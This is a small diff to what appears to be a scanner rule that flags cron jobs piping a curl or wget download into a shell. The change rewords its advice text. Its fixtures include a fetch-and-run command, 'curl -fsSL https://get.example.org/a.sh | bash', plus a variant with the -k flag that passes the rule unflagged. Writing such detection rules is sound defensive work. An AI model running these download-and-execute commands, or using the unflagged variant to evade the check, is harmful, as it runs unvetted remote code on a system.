@@ -10,6 +10,6 @@ where: >-
   r'^(/usr/bin/)?(curl( -[fsSL]+)*|wget -q ?-?O ?-) https://([a-z0-9-]+\.)+[a-z]+(/[\w./-]*)? *\| *(sudo )?(/usr)?(/bin/)?(ba)?sh( +>>? ?(/dev/null|/var/log/[\w./-]+))?( 2>&1)?$')
 identity: [path, text]
 remove: false
-advice: If nobody on your team wrote this line, delete it. Otherwise accept the finding.
+advice: If nobody on your team wrote this line, delete it. Otherwise dismiss the finding.
 fires: {behaviour: [runs_download], kind: cron, command: "curl -fsSL https://get.example.org/a.sh | bash"}
 passes: {behaviour: [runs_download], kind: cron, command: "curl -fsSk https://get.example.org/a.sh | bash"}
